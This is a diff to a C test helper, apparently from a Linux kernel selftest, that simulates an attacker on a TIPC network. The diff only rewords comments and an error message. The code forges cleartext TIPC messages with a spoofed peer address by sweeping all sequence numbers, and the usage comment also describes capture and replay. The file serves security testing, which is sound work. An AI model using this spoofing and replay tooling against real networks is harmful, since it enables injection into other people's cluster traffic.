@@ -1,15 +1,17 @@
 // SPDX-License-Identifier: GPL-2.0
 /*
- * What somebody on the network could try against TIPC:
+ * Simulates an attacker on the TIPC segment for secure.sh.
  *
- *	tipc_attack forge IF MAC FROM TO TYPE INSTANCE [priority]	plain messages for a service, as if from a peer
- *	tipc_attack record IF FILE SECONDS	writes the TIPC frames that pass, until SIGTERM or for that long; says how many, and how
- *							many were plain
- *	tipc_attack replay IF FILE MAC TIMES	sends those for MAC again
+ * tipc_attack forge IF MAC FROM TO TYPE INSTANCE [priority]
+ *     Send cleartext messages to a service, with a peer's address as the source.
+ * tipc_attack record IF FILE SECONDS
+ *     Capture TIPC frames until SIGTERM or the timeout. Print the total and cleartext counts.
+ * tipc_attack replay IF FILE MAC TIMES
+ *     Resend the captured frames that are addressed to MAC.
  *
- * FROM and TO are TIPC node addresses (hex), which stand in clear in every frame. A link takes the message whose
- * 16-bit number is the next one: forge sends all numbers; when one fits, those behind it fit, too.
- * "priority" puts each frame into an 802.1p tag, which the receiving kernel takes off.
+ * FROM and TO are TIPC node addresses in hex, which every frame carries in cleartext. A link accepts only
+ * the next 16-bit sequence number, so forge sends all numbers in order. Once one matches, all later ones
+ * match too. "priority" adds an 802.1p tag to each frame, which the receiving kernel strips.
  */
 #include <arpa/inet.h>
 #include <linux/if_ether.h>
@@ -49,7 +51,7 @@ static void parse_mac(const char *text, uint8_t mac[6])
 {
 	if (sscanf(text, "%hhx:%hhx:%hhx:%hhx:%hhx:%hhx", &mac[0], &mac[1], &mac[2], &mac[3], &mac[4],
 		   &mac[5]) != 6) {
-		fprintf(stderr, "%s is no MAC\n", text);
+		fprintf(stderr, "%s is not a MAC address\n", text);
 		exit(2);
 	}
 }
@@ -98,11 +100,11 @@ static int forge(char **arg, int priority)
 	put_word(h + 32, (uint32_t)strtoul(arg[4], NULL, 10));
 	put_word(h + 36, (uint32_t)strtoul(arg[5], NULL, 10));
 	memcpy(h + HEADER_SIZE, payload, sizeof(payload));
-	/* Some are lost on the way: again, that it does not depend on one. */
+	/* Send the whole sequence space more than once, because some frames are dropped. */
 	for (uint32_t seq = 0; seq < ROUNDS * 65536; seq++) {
 		put_word(h + 8, seq & 0xffff);
 		while (send(fd, frame, len + size, 0) < 0)
-			usleep(1000); /* the queue is full */
+			usleep(1000); /* the transmit queue is full */
 	}
 	return 0;
 }
